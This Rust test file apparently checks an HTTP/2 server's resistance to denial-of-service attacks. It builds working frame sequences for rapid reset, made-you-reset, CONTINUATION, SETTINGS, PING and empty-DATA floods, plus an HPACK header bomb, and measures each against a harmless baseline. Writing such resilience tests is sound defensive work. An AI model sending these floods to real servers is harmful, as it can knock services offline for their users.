//! HTTP/2 frame floods and amplification attacks.

use crate::attacks::compare_with_baseline;
use crate::attacks::frames::{
    CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, PREFACE, RST_STREAM, SETTINGS, WINDOW_UPDATE,
    frame, request,
};
use crate::attacks::load::Client;

/// The number of connections, and the total frames or requests per second.
const CONNECTIONS: usize = 4;
const RATE: usize = 4000;

/// The stream ID of a connection's nth request.
fn stream(number: u32) -> u32 {
    2 * number + 1
}

fn client(opening: &[u8], action: impl FnMut(u32) -> Vec<u8> + Send + 'static) -> Client {
    Client { opening: [PREFACE, opening].concat(), action: Box::new(action), reads: true }
}

fn get(number: u32) -> Vec<u8> {
    frame(HEADERS, END_STREAM | END_HEADERS, stream(number), &request("GET", "/"))
}

/// A harmless client that sends one request per action.
fn requests() -> Client {
    client(&[], get)
}

/// The beginning of a request with a body that never ends.
fn post() -> Vec<u8> {
    frame(HEADERS, END_HEADERS, 1, &request("POST", "/"))
}

/// CVE-2023-44487.
#[test]
fn rapid_reset() {
    let attack = || {
        client(&[], |number| {
            [get(number), frame(RST_STREAM, 0, stream(number), &8_u32.to_be_bytes())].concat()
        })
    };
    compare_with_baseline("rapid reset", attack, requests, CONNECTIONS, RATE);
}

/// CVE-2025-8671: a window overflow makes the server reset the stream.
#[test]
fn made_you_reset() {
    let attack = || {
        client(&[], |number| {
            [get(number), frame(WINDOW_UPDATE, 0, stream(number), &0x7fff_ffff_u32.to_be_bytes())].concat()
        })
    };
    compare_with_baseline("made you reset", attack, requests, CONNECTIONS, RATE);
}

/// CVE-2024-27316: a head that never ends.
#[test]
fn continuation() {
    let attack = || {
        let started = frame(HEADERS, END_STREAM, 1, &request("GET", "/"));
        client(&started, |_| frame(CONTINUATION, 0, 1, &b"\x00\x01x\x01y".repeat(20)))
    };
    compare_with_baseline("CONTINUATION flood", attack, requests, CONNECTIONS, RATE);
}

/// CVE-2019-9515 and CVE-2019-9512: each has to be acknowledged.
#[test]
fn settings_and_pings() {
    compare_with_baseline(
        "SETTINGS flood",
        || client(&[], |_| frame(SETTINGS, 0, 0, &[])),
        requests,
        CONNECTIONS,
        RATE,
    );
    compare_with_baseline(
        "PING flood",
        || client(&[], |_| frame(PING, 0, 0, &[7; 8])),
        requests,
        CONNECTIONS,
        RATE,
    );
}

/// A PING flood from a client that does not read the acknowledgements.
#[test]
fn unread_acknowledgements() {
    let attack = || Client { reads: false, ..client(&[], |_| frame(PING, 0, 0, &[7; 8])) };
    compare_with_baseline("PING flood, unread", attack, requests, CONNECTIONS, RATE);
}

/// CVE-2019-9518: empty DATA frames.
#[test]
fn empty_data() {
    let attack = || client(&post(), |_| frame(DATA, 0, 1, &[]));
    compare_with_baseline("empty DATA frames", attack, requests, CONNECTIONS, RATE);
}

/// An HPACK bomb: one indexed header of 4,000 bytes, referenced 1,000 times per request, decodes to 4 MB (RFC 7541
/// §7.1.3).
#[test]
fn header_bomb() {
    let attack = || {
        client(&[], |number| {
            let mut block = request("GET", "/");
            if number == 0 {
                // Indexed: the name "x", and a value whose length takes three bytes (RFC 7541 §5.1, §6.2.1).
                block.extend([0x40, 1, b'x', 0x7f, 0xa1, 0x1e]);
                block.extend([b'v'; 4000]);
            }
            // 62 is the first index of the dynamic table.
            block.extend([0x80 | 62; 1000]);
            frame(HEADERS, END_STREAM | END_HEADERS, stream(number), &block)
        })
    };
    let harmless = || {
        client(&[], |number| {
            let mut block = request("GET", "/");
            block.extend([0, 1, b'x', 0x7f, 0x81, 0x07]);
            block.extend([b'v'; 1024]);
            frame(HEADERS, END_STREAM | END_HEADERS, stream(number), &block)
        })
    };
    compare_with_baseline("header bomb", attack, harmless, CONNECTIONS, RATE / 4);
}
